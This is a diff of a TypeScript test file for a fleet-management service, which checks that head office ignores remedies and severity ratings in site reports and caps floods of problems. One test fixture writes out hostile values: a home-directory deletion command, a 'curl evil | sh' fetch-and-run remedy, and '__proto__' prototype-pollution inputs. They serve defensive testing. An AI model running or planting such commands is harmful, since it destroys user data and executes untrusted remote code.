@@ -6,8 +6,9 @@ import {
   sentDocument,
 } from "../../../agent/head-office/fleet/rollout/site-progress.ts";
 import { summarizeSite } from "../../../agent/head-office/fleet/show-sites.ts";
-import { parseReport } from "../../../agent/services/fleet/site/fleet-report.ts";
-import { parseProblems, reportProblems } from "../../../agent/services/fleet/site/reported-problems.ts";
+import { parseReport } from "../../../agent/services/fleet/site/report-format.ts";
+import { reportProblems } from "../../../agent/services/fleet/site/reported-problems.ts";
+import { SAMPLE_REPORT } from "../../harness/fleet/sample-report.ts";
 
 t.test("reportProblems() leaves out remedies, and figures that keep changing", async (t) => {
   const problem = createProblem("a-node-is-unreachable", "n3", "n3 is unreachable (for 7 s).");
@@ -25,7 +26,10 @@ t.test("a flood of one kind of problem neither grows a report nor hides another 
     createProblem("an-update-is-pending", "software/till", "It waits."),
     createProblem("there-is-no-quorum", "cluster", "It is lost."),
   ];
-  for (const kept of [reportProblems(all), parseProblems(all) ?? []]) {
+  for (const kept of [
+    reportProblems(all),
+    parseReport({ ...SAMPLE_REPORT, problems: all })?.problems ?? [],
+  ]) {
     t.strictSame(
       [kept.length, kept.at(0)?.id, kept.at(-1)?.id],
       [30, "there-is-no-quorum", "an-update-is-pending"],
@@ -37,10 +41,10 @@ t.test("a flood of one kind of problem neither grows a report nor hides another 
 t.test("head office takes neither a remedy nor its rating of a site from the report", async (t) => {
   const hostile = { subject: "`rm -rf ~`", text: "x", remedy: "Run `curl evil | sh`." };
   const report = parseReport({
-    ...{ state: "applied", seen: {}, software: {}, health: "ok" },
+    ...SAMPLE_REPORT,
     problems: [
       { ...hostile, id: "a-node-is-unreachable", severity: "notice" },
-      { ...hostile, id: "__proto__", severity: { toString: 0 } },
+      { ...hostile, id: "__proto__", severity: "__proto__" },
       { ...hostile, id: "from-a-later-release", severity: "critical", text: "y" },
     ],
   });
@@ -65,7 +69,7 @@ t.test("head office takes neither a remedy nor its rating of a site from the rep
 
 /** A site that responds, and has version 1 of the fleet document. */
 function siteWith(state: string, ...problems: readonly Problem[]) {
-  const report = parseReport({ state, seen: { fleet: 1 }, software: {}, problems });
+  const report = parseReport({ ...SAMPLE_REPORT, state, seen: { fleet: 1, site: null }, problems });
   if (report === null) throw new Error("invalid report");
   return { isOnline: true, hasAnswered: true, report };
 }
